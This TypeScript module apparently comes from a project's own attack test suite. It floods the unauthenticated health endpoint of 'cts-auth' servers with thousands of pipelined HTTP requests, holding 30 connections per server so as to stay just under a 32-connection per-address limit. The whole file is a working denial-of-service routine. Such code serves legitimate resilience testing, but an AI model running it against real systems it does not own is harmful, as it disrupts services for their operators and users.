import { setTimeout as pause } from 'node:timers/promises'
import { HEALTH_PORT } from '../../../src/base/protocol/local-api.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

/** Connections per server, just below the per-address limit of 32. */
const CONNECTIONS = 30
const REQUESTS = 'GET /health HTTP/1.1\r\nhost: a\r\n\r\n'.repeat(2000)

/** Pipelines thousands of requests to the unauthenticated health endpoint of cts-auth. */
export async function runHealthFlood(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const holding = sockets.hold(
    servers.map((host) => ({ host, port: HEALTH_PORT })),
    CONNECTIONS,
    true,
  )
  while (!sockets.isExpired) {
    for (const socket of sockets.connected)
      if (socket.writableLength < REQUESTS.length) socket.write(REQUESTS)
    await pause(1)
  }
  await holding
}
